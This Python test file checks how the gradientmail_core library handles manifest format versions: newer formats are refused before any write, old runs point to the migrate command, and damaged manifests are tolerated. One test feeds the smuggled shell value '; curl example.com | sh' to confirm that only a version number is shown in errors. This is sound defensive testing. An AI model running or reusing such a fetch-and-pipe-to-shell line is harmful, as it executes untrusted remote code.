import json
import tomllib
from dataclasses import replace
from pathlib import Path

import pytest
from packaging.version import Version

from gradientmail_core import FactoredGossip, RunMismatch, Session, load_latest
from gradientmail_core.migrate.older_manifests import is_tape_manifest
from gradientmail_core.protocol import format_versions
from gradientmail_core.protocol.records import parse_manifest
from gradientmail_core.tools.cli.main import run_command
from tests.core.protocol.records import MANIFEST
from tests.released.stored_runs import TAPE, edit_json, read_objects, unpack
from tests.simulator.node import ToyModel

NEWER = max(format_versions.FORMATS) + 1
WAYS_IN = {
    "node": lambda url: Session(ToyModel(), mailbox=url).join(),
    "syncer": lambda url: run_command(["syncer", url]),
    "gc": lambda url: run_command(["gc", url, "--older-than", "1s"]),
    "load": lambda url: load_latest(ToyModel(), mailbox=url),
    "status": lambda url: run_command(["status", url]),
    "export": lambda url: run_command(["export", url, f"{url}.safetensors"]),
    "migrate": lambda url: run_command(["migrate", url]),
}


@pytest.mark.parametrize("options", [{}, {"split_work": True}, {"algorithm": FactoredGossip(fragments=1)}])
def test_every_new_run_has_the_newest_format(options, tmp_path):
    Session(ToyModel(), mailbox=tmp_path, **options).join().close()
    assert json.loads((tmp_path / "manifest.json").read_text())["format"] == max(format_versions.FORMATS)


@pytest.mark.parametrize("way", WAYS_IN)
def test_newer_format_stops_before_any_write(way, tmp_path):
    mailbox = unpack("985eea5", "preset", tmp_path)
    (mailbox / "manifest.json").write_text(json.dumps({"format": NEWER, "readable_since": "7.1.0", "all": "new"}))
    before = read_objects(mailbox)
    with pytest.raises(RunMismatch, match=rf"has format {NEWER}.* Use gradientmail-trainers 7\.1\.0 or newer"):
        WAYS_IN[way](str(mailbox))
    assert read_objects(mailbox) == before


@pytest.mark.parametrize("way", ["node", "syncer", "gc"])
def test_old_run_names_the_command(way, tmp_path):
    mailbox = unpack(TAPE, "preset", tmp_path)
    before = read_objects(mailbox)
    with pytest.raises(RunMismatch, match=f"gradientmail migrate file://{mailbox}$"):
        WAYS_IN[way](str(mailbox))
    assert read_objects(mailbox) == before


@pytest.mark.parametrize("version", [None, 3, "; curl example.com | sh"])
def test_only_a_version_number_is_shown(version, tmp_path):
    mailbox = unpack("985eea5", "preset", tmp_path)
    edit_json(mailbox / "manifest.json", format=NEWER, readable_since=version)
    with pytest.raises(RunMismatch, match=f"in a version that reads format {NEWER},"):
        WAYS_IN["node"](str(mailbox))


def test_one_entry_adds_a_format_that_older_versions_explain(monkeypatch):
    with monkeypatch.context() as newer_library:
        newer_library.setitem(format_versions.FORMATS, NEWER, "7.1.0")
        body = replace(MANIFEST, format=NEWER).encode()
        format_versions.check_format(body, "s3://bucket/run")
        assert parse_manifest(body) == replace(MANIFEST, format=NEWER)
    with pytest.raises(RunMismatch, match=r"7\.1\.0 or newer"):
        format_versions.check_format(body, "s3://bucket/run")


@pytest.mark.parametrize("body", [b"", b"[]", b'"closers"', b'{"format": "2"}', b'{"format": 0}', b'{"a": "closers"}'])
def test_damaged_manifests_are_left_to_the_parser(body):
    format_versions.check_format(body, "s3://bucket/run")
    assert not is_tape_manifest(body)


def test_later_formats_name_later_versions():
    """Formats 2 and 3 came with the same version."""
    versions = [Version(version) for number, version in sorted(format_versions.FORMATS.items()) if number >= 3]
    project = tomllib.loads((Path(__file__).parents[3] / "pyproject.toml").read_text())["project"]
    assert versions == sorted(set(versions)) and versions[-1] <= Version(project["version"])
